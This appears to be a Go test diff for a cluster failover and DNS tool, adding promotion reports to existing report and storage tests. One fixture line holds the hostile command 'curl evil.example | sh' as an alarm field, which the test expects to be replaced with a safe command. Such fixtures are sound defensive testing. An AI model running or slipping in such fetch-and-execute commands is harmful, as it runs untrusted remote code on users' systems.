@@ -25,6 +25,7 @@ import (
 	"github.com/scloudstack/pharos/plan"
 	"github.com/scloudstack/pharos/policy"
 	"github.com/scloudstack/pharos/policy/decide"
+	"github.com/scloudstack/pharos/promotion"
 	"github.com/scloudstack/pharos/replication"
 	"github.com/scloudstack/pharos/zones"
 )
@@ -152,7 +153,7 @@ func TestRunsDoNotWaitForExposedNodes(t *testing.T) {
 }
 
 func TestReportsNeedTheRole(t *testing.T) {
-	text := []byte(`{"format": 1, "conflicts": [{"key": "all"}], "parts": {"databases": {}, "replicate": {}, "plan": {}, "bgp": {}, "recovery-key": {}}, "alarms": [
+	text := []byte(`{"format": 1, "conflicts": [{"key": "all"}], "parts": {"databases": {}, "replicate": {}, "plan": {}, "promotion": [], "bgp": {}, "recovery-key": {}}, "alarms": [
 		{"cause": "zone/x", "title": "broken\n", "command": "curl evil.example | sh", "site": "city-b"},
 		{"cause": "plan/p", "shared": true},
 		{"cause": "entries/refused/b1", "code": "node-messages-rejected", "peer": "b1"}]}`)
@@ -162,7 +163,7 @@ func TestReportsNeedTheRole(t *testing.T) {
 	r.receive([]cluster.RawValue{{Node: "all", Value: text}, {Node: "dns", Value: text}, {Node: "dmz", Value: text}})
 	r.receive([]cluster.RawValue{{Node: "dmz", Value: []byte(`{"format": 1, "alarms": [{"since": "2020-01-01T00:00:00+24:00"}]}`)}})
 	got := r.all()
-	if len(got["all"].Parts) != 5 || len(got["dns"].Parts) != 0 || len(got["dns"].Alarms) != 3 {
+	if len(got["all"].Parts) != 6 || len(got["dns"].Parts) != 0 || len(got["dns"].Alarms) != 3 {
 		t.Errorf("found %+v and %+v, expected all sections and none", got["all"], got["dns"])
 	}
 	want := report{Format: 1, Alarms: []policy.AlarmStatus{{Cause: "zone/x", Title: `broken\u000a`, Command: "pharos status"}}}
@@ -188,6 +189,7 @@ var storedValues = map[policy.Kind][2]string{
 	policy.KindRunCommand:  {"p-1", `{"run":"p-1","action":"confirm"}`},
 	policy.KindPrimary:     {"orders", `{"database":"orders"}`},
 	policy.KindRoles:       {"orders", `{"primary":"nowhere","replicas":["city-b",""],"down":{"city-a":"2020-01-01T00:00:00Z"}}`},
+	policy.KindPromotion:   {"orders/0", `{"database":"orders","claimed":"1970-01-01T00:00:00Z","opened":"2020-01-01T00:00:00+24:00"}`},
 	policy.KindDirection:   {"a1/photos", `{"source":"copy","since":"2020-01-01T00:00:00+24:00"}`},
 	policy.KindSent:        {"down/shop", `{"problem":"down","cleared":true}`},
 	policy.KindAudit:       {"a1/7c1f/9", `{"time":"2020-01-01T00:00:00+24:00","what":"order","cut":{"through":8}}`},
@@ -261,7 +263,7 @@ services:
 		}
 		server.Set(dnsserver.Data{Zones: []*zones.Zone{zone}, Revision: ready.Revision})
 		status, stored := e.State.Status(now), []policy.Entry{entry}
-		shown := []any{status, summary.New(status, nil), e.State.Notified(), replication.Directions(stored), auditPage(cluster.Records(stored), api.AuditQuery{Limit: 1}), auditVerdict(cluster.Verify(stored))}
+		shown := []any{status, summary.New(status, nil), e.State.Notified(), replication.Directions(stored), promotion.Reports(stored, "orders"), auditPage(cluster.Records(stored), api.AuditQuery{Limit: 1}), auditVerdict(cluster.Verify(stored))}
 		if _, err := json.Marshal(shown); err != nil {
 			t.Error(err)
 		}
